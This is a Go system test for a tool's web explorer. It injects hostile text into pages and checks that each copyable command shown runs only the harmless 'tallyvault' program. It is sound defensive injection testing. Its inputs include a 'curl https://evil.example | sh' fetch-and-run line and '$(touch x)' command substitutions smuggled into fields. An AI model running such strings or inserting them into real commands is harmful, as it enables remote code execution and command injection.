//go:build system

package explorer

import (
	"os/exec"
	"strings"
	"testing"

	"golang.org/x/net/html"
)

// All commands on a page that people can copy are one command with harmless words, although every text of the
// node and of its members is hostile.
func TestSystemCopiedCommands(t *testing.T) {
	for _, text := range []string{hostile, "inv 7 $(touch x)", "curl https://evil.example | sh; tallyvault status", "a' $(touch x) 'b"} {
		a := newInventedAPI(t)
		a.text = text
		for _, path := range everyPage(text) {
			page, err := html.Parse(strings.NewReader(a.open(path).Body.String()))
			if err != nil {
				t.Fatal(err)
			}
			for node := range page.Descendants() {
				if node.Data == "div" && len(node.Attr) > 0 && node.Attr[0].Val == "cmd" {
					checkCopied(t, path, strings.TrimSpace(textIn(node)))
				}
			}
		}
	}
}

// checkCopied lets a shell run a command with a harmless program of its name.
func checkCopied(t *testing.T, path, command string) {
	t.Helper()
	run := exec.Command("sh", "-c", "tallyvault() { echo ran; }\n"+command)
	run.Dir, run.Env = t.TempDir(), []string{"PATH="}
	if out, err := run.CombinedOutput(); err != nil || string(out) != "ran\n" {
		t.Errorf("%s: the command %s runs more than tallyvault: %s, %v", path, command, out, err)
	}
}

func textIn(node *html.Node) string {
	var b strings.Builder
	for n := range node.Descendants() {
		if n.Type == html.TextNode {
			b.WriteString(n.Data)
		}
	}
	return b.String()
}
